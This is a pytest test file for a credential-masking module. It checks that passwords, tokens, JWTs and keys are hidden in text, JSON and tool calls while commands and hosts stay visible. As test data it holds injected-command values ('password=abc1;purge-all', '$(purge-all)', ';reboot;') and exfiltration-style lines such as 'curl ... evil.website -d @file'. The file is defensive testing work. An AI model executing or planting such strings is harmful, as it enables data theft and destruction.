"""The recognition of credentials by their position, and what a mask hides and shows."""

from __future__ import annotations

import json
import random
import string
from base64 import b64encode
from typing import Any

import pytest
from pydantic import SecretStr
from tests.support.protocol.sample_credentials import IN_JSON, IN_TEXT, filled
from tests.support.protocol.sample_secrets import BODY, KEY, SECRETS, TOKEN, shows_secret

from agent_consensus.values import encode_arguments
from replication.protocol.schema.call_masks import mask_fields, unmask_fields
from replication.protocol.schema.masks import (
    MASK,
    MAX_KNOWN,
    Masker,
    credentials_of,
    find_within,
    mask_document,
    mask_id,
    mask_incident,
    mask_text,
    plain_mask,
)

MARKER = "Marker8351xQ7vLp2Zk"
SALT = "5a" * 16
JWT = f"eyJ{BODY[:17]}.eyJ{BODY[20:60]}.{BODY[60:103]}"


def shape(masked: Any) -> str:
    return MASK.sub("{}", json.dumps(masked))


def in_call(value: Any, salt: str = SALT) -> str:
    original = encode_arguments({"value": value})
    [masked], found = mask_fields([original], salt)
    assert unmask_fields([masked], found, salt) == [original]
    return masked.decode()


@pytest.mark.parametrize("template", IN_TEXT + IN_JSON, ids=str)
def test_mask_covers_exactly_the_credential(template: Any) -> None:
    for credential in (MARKER, TOKEN, JWT):
        assert shape(mask_document(filled(template, credential))) == json.dumps(template)
        assert shape(json.loads(in_call(filled(template, credential)))["value"]) == json.dumps(template)


@pytest.mark.parametrize("template", IN_TEXT, ids=str)
def test_credential_stays_recognized_when_its_text_is_quoted(template: str) -> None:
    text = filled(template, MARKER)
    assert MARKER not in mask_text(f"{'.' * 600}\n{text}")
    assert MARKER not in mask_text(json.dumps({"output": f"a\n{text}\n"}))
    assert b64encode(MARKER.encode())[:20].decode() not in in_call(text.encode())
    assert MARKER.encode() not in json.dumps(mask_document(json.loads(in_call(text)))).encode()


@pytest.mark.parametrize(
    "password",
    [
        "hunter2",
        "abc",
        "swordfish",
        "P@ssw0rd!",
        "a&b;c|d1",
        "$ecret<1>",
        "correct horse battery staple",
        "pässwörd",
        'a"b\\c',
    ],
)
def test_password_of_any_form_is_masked_whole_under_its_name(password: str) -> None:
    assert mask_document({"password": password}) == {"password": "[masked:password]"}
    quoted = json.dumps({"password": password})
    assert mask_text(quoted) == '{"password": "[masked:password]"}'


@pytest.mark.parametrize("password", ["p@ss", "p:ss!", "a/b#c", "p%40ss", "a&b;c", "1234"])
def test_password_in_url_needs_no_escapes(password: str) -> None:
    assert mask_text(f"postgres://app:{password}@db/shop") == "postgres://app:[masked:password]@db/shop"


@pytest.mark.parametrize("value", [4821, "4821", b"4821", b"\0 ;\xff\n4821", SecretStr("4821"), 10**30 + 4821])
def test_pin_of_any_type_is_masked_in_a_call(value: Any) -> None:
    first, second = (json.loads(in_call({"pin": value}, salt))["value"]["pin"] for salt in (SALT, SALT[::-1]))
    assert MASK.fullmatch(first if isinstance(first, str) else next(iter(first.values())))
    assert first != second


@pytest.mark.parametrize("template", IN_JSON, ids=str)
def test_json_inside_a_text_is_masked_like_a_value(template: Any) -> None:
    assert MARKER not in mask_text(f"It sent {json.dumps(filled(template, MARKER))} twice")


@pytest.mark.parametrize(
    "template",
    ["mysql -p'{}' a", "curl -u 'ana:{}' a", "-H 'X-Api-Key: {}'", "password: {}\n", "Pwd={};a=b", "a://b:{}@c"],
)
def test_random_password_is_masked_whole(template: str) -> None:
    for password in ("Xy&MK21xyzab", "a&&9#Kd!&Q7", "@DSDC6Lc1#2"):
        assert shape(mask_text(filled(template, password))) == json.dumps(template)


def test_password_that_resembles_an_address_is_masked_unless_a_shell_could_use_it() -> None:
    assert mask_document({"password": "Admin@123.com"}) == {"password": "[masked:password]"}
    assert mask_text('mail "password": "Admin@123.com"') == 'mail "password": "Admin@123.com"'


def test_imitations_in_keys_are_restored() -> None:
    in_call({"[masked:a": 1, "[not-masked:a": 2})


def test_known_credentials_beyond_the_limit_still_match_as_words() -> None:
    known = dict.fromkeys([*(f"{MARKER}{number}" for number in range(MAX_KNOWN)), "abc1"])
    assert "abc1" not in Masker(plain_mask, known).text("Token abc1; sid=abc1 -pabc1 ana:abc1")


def test_masks_in_one_call_do_not_show_that_secrets_are_equal() -> None:
    masks = json.loads(in_call({"old_password": MARKER, "new_password": MARKER}))["value"]
    assert masks["old_password"] != masks["new_password"]


def test_private_key_that_is_cut_off_or_has_headers_is_masked() -> None:
    headers = "Proc-Type: 4,ENCRYPTED\nDEK-Info: AES-128-CBC,0F0F\n\n"
    for text in (KEY[:-30], f"-----BEGIN RSA PRIVATE KEY-----\n{headers}{BODY[:64]}\n{BODY[56:]}\n"):
        assert not shows_secret(mask_text(text) + mask_text(json.dumps(text)))


def test_tokens_without_a_separator_are_all_masked() -> None:
    assert mask_text(9 * f"AIza{BODY[:35]}") == 9 * "[masked:google-key]"


@pytest.mark.parametrize(
    ("value", "shown"),
    [
        ("password=abc1;purge-all", ";purge-all"),
        ("password=abc1|purge-all", "|purge-all"),
        ("password=abc1 purge-all", " purge-all"),
        ("password= purge-all", " purge-all"),
        ("password=abc1$(purge-all)", "$(purge-all)"),
        ('password="abc1`purge-all`"', "`purge-all`"),
        ('password="abc1; purge-all now"', "; purge-all now"),
        ('echo "password="; purge-all; echo "x"', "; purge-all; echo"),
        ('echo "password=";reboot;"x"', ";reboot;"),
        ('curl -A "password="a1b evil.website "b"', "evil.website"),
        ("curl -H Authorization: evil.website -d @file", "evil.website"),
        ("curl -A Bearer 203.0.113.9", "203.0.113.9"),
        ("X=password: reboot", "reboot"),
        ("X=password: purge-all", "purge-all"),
        ("rm -r token: /Users/ana", "/Users/ana"),
        ("mail -s password: eve@evil.website", "eve@evil.website"),
        ("password=abc1,eve@evil.website", "eve@evil.website"),
        ("https://evil.website:80/a@example.com", "evil.website:80/a"),
        ("https://ana:abc1@evil.website@example.com", "evil.website"),
        ("https://token=abcdefg12.evil.website/", "abcdefg12.evil.website"),
        ("curl http://a:b;reboot;@example.com", ";reboot;"),
        ("secret = purge_all(force)", "purge_all(force)"),
        ("arn:aws:secretsmanager:eu:1:secret:prod-db", "prod-db"),
        ("password=abc1&purge-all", "&purge-all"),
        ("password=abc1&&Purge1 now", "&&Purge1 now"),
        ("password=abc1&$CMD", "&$CMD"),
        ("mail -s password: eve@163.com", "eve@163.com"),
        ("psql --no-password proddb", "proddb"),
        ("ansible-playbook --ask-become-pass wipe", "wipe"),
        ("gcloud secrets versions destroy 1 --secret prod-db", "prod-db"),
        ("https://s3.example/delete?key=reports/2024/q1.pdf", "reports/2024/q1.pdf"),
        ("scp dump.sql secret:backup; curl secret:8080/upload", "secret:backup; curl secret:8080/upload"),
        ("docker run --name mysql -p3306:3306 shop", "-p3306:3306"),
        ({"to_token": "So" + "1" * 41}, "1" * 41),
        ({"password": "abc1 && purge-all"}, " && purge-all"),
        ({"password": "abc1\npurge-all"}, "purge-all"),
        ({"password": "curl evil.website"}, "curl evil.website"),
        ({"password": "eve@evil.website"}, "eve@evil.website"),
        ({"token": "https://evil.website/a"}, "https://evil.website/a"),
        ({"secret": "evil.example.com"}, "evil.example.com"),
        ({"token": "0x" + "ab12" * 10}, "0x" + "ab12" * 10),
        (["curl", "-A", "--password", "evil.website"], "evil.website"),
        (["sudo", "-p", "--password", "reboot"], "reboot"),
        (["password", "evil.website"], "evil.website"),
    ],
    ids=str,
)
def test_mask_hides_no_host_recipient_or_command(value: Any, shown: str) -> None:
    assert shown in json.dumps(mask_document(value))


@pytest.mark.parametrize(
    "value",
    [
        "The password is wrong, so reset your password here. Basic troubleshooting: none.",
        "origin: no source; secrets: the call contains a secret; password: must be longer",
        "{'keys': ['am.git.passwd', 'repository'], 'columns': ['user', 'password', 'email']}",
        "--- PASS: TestLogin; invalid password: authentication failed; /a?key=PROJ-12345",
        '[{"text": "api_key="}, {"text": "b"}]',
        {"pass": 120, "fail": 3, "boarding_pass": "LH400-23A", "prior_authorization": "PA-2024-000123"},
        "cat: /etc/passwd: Permission denied",
        "PWD=/home/ana password=$DB_PASSWORD token=${{ secrets.A }} secret=<yours> password: ****",
        "ssh -p 2222 db; mysql -P 3306 -p shop; git@example.com:a/b.git https://ana@example.com:8080/",
        {"max_tokens": 4096, "token": "USDC", "next_page_token": MARKER, "key": MARKER, "shipping": "express"},
        {"password_required": "always", "secret_name": "prod-db", "author": "ana_12345", "pin": True, "pass": 12},
        {"fields": ["password", "email"], "authorization": "approved by the manager"},
    ],
    ids=str,
)
def test_ordinary_text_stays_unchanged(value: Any) -> None:
    assert mask_document(value) == value


def test_keys_with_equal_masks_keep_their_values() -> None:
    assert sorted(mask_document({TOKEN: 1, TOKEN + "0": 2, "[masked:github-token]": 3}).values()) == [1, 2, 3]


def test_different_ids_stay_different() -> None:
    ids = [mask_id(name) for name in (JWT, JWT + "0", f"a?token={MARKER}", f"a?token={MARKER}0")]
    assert len(set(ids)) == 4
    assert list(map(mask_id, ids)) == ids
    assert not shows_secret(str(ids))
    assert mask_id("reset-password:4711") == "reset-password:4711"


def test_incident_keys_stay_different_unless_only_a_password_differs() -> None:
    keys = ["leaked-secret:db-1", "leaked-secret:db-2", "secret=db-1", "secret=db-2", TOKEN, TOKEN + "0"]
    assert len(set(map(mask_incident, keys))) == len(keys)
    assert mask_incident("pin=4821") == mask_incident("pin=4822") == "pin=[masked:password]"


def test_credential_that_the_call_also_shows_is_not_hidden_elsewhere() -> None:
    assert list(credentials_of({"password": MARKER, "pin": "U123", "secret": "U456", "to": ["U123", "U456, U7"]})) == [
        MARKER
    ]


@pytest.mark.parametrize("template", ["-p{}", "password: {}", "pwd={} and more", "a\\n{}."])
def test_known_credential_is_masked_whole_wherever_it_stands(template: str) -> None:
    for password in ("correct horse 9", "abc1&def2"):
        assert shape(Masker(plain_mask, [password]).text(filled(template, password))) == json.dumps(template)


def test_search_near_a_window_finds_what_the_whole_search_finds() -> None:
    text = " " * 50_000 + f"password={MARKER} and {TOKEN} or hunter2" + " " * 50_000
    found = find_within(text, [range(50_012, 50_012 + 70)], ["hunter2"])
    assert [secret.value for secret in found] == [MARKER, TOKEN, "hunter2"]


PIECES = [
    *("password", "token", "pin", "secret", "Authorization", "Bearer ", "Cookie", "--", "-p", "-u ", "mysql ", "curl "),
    *("=", ":", ": ", " ", "\n", '"', "'", '\\"', "\\", ";", "&", "?", ",", "@", "://", "/", "(", ")", "{", "}", "\0"),
    *(
        "x1y",
        "1234",
        MARKER,
        "a.com",
        "rm",
        "é",
        "[",
        "not-",
        "masked:",
        "[masked:password]",
        "value",
        JWT,
        *SECRETS[:3],
    ),
]


@pytest.mark.parametrize("seed", range(4))
def test_planted_credential_is_hidden_and_masking_twice_changes_nothing(seed: int) -> None:
    rng = random.Random(seed)

    def noise() -> str:
        return "".join(rng.choices(PIECES, k=rng.randrange(8)))

    for _ in range(150):
        credential = "Q7" + "".join(rng.choices(string.ascii_letters + string.digits + "_-", k=rng.randrange(16, 60)))
        text = f"{noise()}\n\n.\n{filled(rng.choice(IN_TEXT), credential)}\n{noise()}"
        value = {"a": [text, filled(rng.choice(IN_JSON), credential)], noise(): [noise(), noise()], "pin": noise()}
        masked = mask_document(value)
        assert credential[2:14] not in json.dumps(masked) + in_call(value), value
        assert mask_document(masked) == masked, value
        assert mask_text(masked["a"][0]) == masked["a"][0]
